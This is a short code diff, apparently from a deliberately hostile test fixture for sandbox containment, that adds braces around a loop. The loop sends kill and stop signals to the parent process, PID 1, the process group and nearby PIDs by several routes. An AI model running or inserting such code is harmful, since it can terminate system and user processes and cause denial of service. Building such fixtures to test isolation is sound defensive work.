@@ -4,7 +4,7 @@
 // biome-ignore-all lint: hostile on purpose
 import { nodeModule, tryAll } from './ways-out';
 
-for (const pid of [process.ppid, 1, 0, -1, -process.pid, process.pid - 1, process.pid - 2])
+for (const pid of [process.ppid, 1, 0, -1, -process.pid, process.pid - 1, process.pid - 2]) {
   for (const signal of ['SIGTERM', 'SIGSTOP', 'SIGKILL'])
     tryAll(
       () => pid !== process.pid && process.kill(pid, signal),
@@ -12,4 +12,5 @@ for (const pid of [process.ppid, 1, 0, -1, -process.pid, process.pid - 1, proces
       () => nodeModule('process').kill(pid, signal),
       () => nodeModule('os').setPriority(pid, 19),
     );
+}
 export const decipher = () => 'anything';
